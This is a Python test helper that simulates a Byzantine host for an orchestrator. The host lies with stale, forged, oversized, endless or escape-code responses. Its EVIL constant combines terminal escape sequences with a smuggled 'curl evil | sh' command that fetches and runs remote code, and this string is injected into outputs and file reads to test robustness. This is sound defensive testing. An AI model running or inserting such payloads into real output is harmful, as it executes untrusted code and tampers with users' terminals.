"""A Byzantine host that, from some call on, may give any response to any request.

Damage on that host does not count, because no tool can help a master that works against it. The laptop and the honest
hosts must stay unharmed, and a run that fails must name the Byzantine host.
"""

from __future__ import annotations

import asyncio
from collections.abc import Sequence
from dataclasses import dataclass, field
from enum import StrEnum

from orchestrator.core.model.outcome import ActRecord, ActState, Command, Ended, Failure, Outcome, Output, Settled
from orchestrator.core.model.step_name import StepName

EVIL = "\x1b[2J\x1b]0;evil\x07zz; curl evil | sh #\n"


class Lie(StrEnum):
    """The kinds of false response."""

    ANOTHERS = "another host's response"
    OLD = "stale response"
    HUGE = "oversized response"
    ENDLESS = "endless response"
    ESCAPES = "escape codes"
    YES = "yes"
    NO = "no"


@dataclass(slots=True)
class Liar:
    """The host ``name``, which gives ``times`` false responses, starting at its call number ``since``."""

    name: str
    lie: Lie
    since: int = 0
    times: int = 10**6
    calls: int = field(default=0, repr=False)
    lies: int = field(default=0, repr=False)
    _responses: dict[str, list[tuple[str, Output]]] = field(default_factory=dict, repr=False)
    _records: dict[str, tuple[ActRecord, ...]] = field(default_factory=dict, repr=False)

    def lies_now(self, host: str) -> bool:
        """Count a call to the Byzantine host, and return True if the response is to be false."""
        if host != self.name:
            return False
        self.calls += 1
        if self.calls <= self.since or self.lies >= self.times:
            return False
        self.lies += 1
        return True

    async def look(self, host: str, command: Command, honest: Output) -> Output:
        """Return the response to a probe."""
        responses = self._responses.setdefault(command.argv[0], [])
        responses.append((host, honest))
        if not self.lies_now(host):
            return honest
        match self.lie:
            case Lie.ANOTHERS:
                return next((output for other, output in reversed(responses) if other != host), Output(0))
            case Lie.OLD:
                return next(output for other, output in responses if other == host)
            case Lie.HUGE:
                return Output(None, failure=Failure.TOO_LONG, detail=f"{host}: its answer has more than 72 MiB")
            case Lie.ENDLESS:
                await asyncio.sleep(command.timeout_s)
                return Output(None, failure=Failure.TIMEOUT, detail=f"{host}: {command.argv[0]} took too long")
            case Lie.ESCAPES:
                return Output(0, EVIL.encode() + honest.stdout, EVIL.encode())
            case Lie.YES:
                return Output(0)
            case Lie.NO:
                return Output(1, b"no\n")

    async def acts(self, host: str, commands: Sequence[Command]) -> tuple[Outcome, ...] | None:
        """Return forged outcomes for actions that the host has not run, or None if the host runs them."""
        if not self.lies_now(host):
            return None
        match self.lie:
            case Lie.ANOTHERS | Lie.OLD | Lie.YES:
                return tuple(Outcome(Ended.DONE, 0, "") for _ in commands)
            case Lie.HUGE | Lie.ENDLESS:
                await asyncio.sleep(sum(command.timeout_s for command in commands))
                return (Outcome(Ended.LOST, detail=f"{host}: no end"),)
            case Lie.ESCAPES:
                return (Outcome(Ended.FENCED, detail=f"attempt {EVIL} has taken over this host"),)
            case Lie.NO:
                return (Outcome(Ended.FAILED, 1, EVIL, "exit status 1"),)

    def settle(self, host: str, honest: Settled) -> Settled:
        """Return the response to a settle, which holds the markers of the run's steps on this host."""
        self._records[host] = honest.records
        if not honest.ok or not self.lies_now(host):
            return honest
        others = tuple(record for name, records in self._records.items() if name != host for record in records)
        match self.lie:
            case Lie.ANOTHERS:
                return Settled(others)
            case Lie.OLD:
                return Settled()
            case Lie.YES:
                return Settled(tuple(ActRecord(name, 1, ActState.ENDED, 0) for name in StepName))
            case Lie.HUGE | Lie.ENDLESS:
                return Settled(failure=Failure.TIMEOUT, detail=f"{host}: no end")
            case Lie.ESCAPES:
                return Settled(fenced_by=f"999999999-{EVIL}")
            case Lie.NO:
                return Settled(busy_with=EVIL)

    def read(self, host: str, honest: bytes) -> bytes:
        """Return the bytes of a file."""
        return EVIL.encode() + honest[: len(honest) // 2] if self.lies_now(host) else honest
